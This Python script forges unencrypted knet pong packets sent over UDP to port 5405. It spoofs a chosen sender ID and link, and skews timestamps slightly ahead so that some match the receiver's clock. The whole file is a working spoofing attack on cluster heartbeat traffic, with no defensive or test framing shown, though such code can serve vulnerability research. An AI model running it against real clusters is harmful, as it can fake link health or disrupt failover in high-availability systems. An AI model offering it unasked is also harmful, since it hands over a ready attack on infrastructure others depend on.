# SPDX-License-Identifier: BSD-3-Clause
"""Usage: forge_pong.py ADDRESS SENDER_ID LINK. For two seconds, sends unencrypted knet pongs that name this link. Their timestamps lie a few
microseconds ahead, so that some match the receiver's clock exactly."""

import random
import socket
import struct
import sys
import time

_PORT = 5405
_PONG = 0x82


def main():
    """See above."""
    address, sender, link = sys.argv[1], int(sys.argv[2]), int(sys.argv[3])
    end = time.monotonic() + 2
    with socket.socket(type=socket.SOCK_DGRAM) as out:
        while time.monotonic() < end:
            stamp = struct.pack("=qq", *divmod(time.monotonic_ns() + random.randrange(50_000), 10**9))
            out.sendto(struct.pack(">BBHHB16sHB", 1, _PONG, sender, 0, link, stamp, 0, 1), (address, _PORT))
            time.sleep(0.0001)


if __name__ == "__main__":
    main()
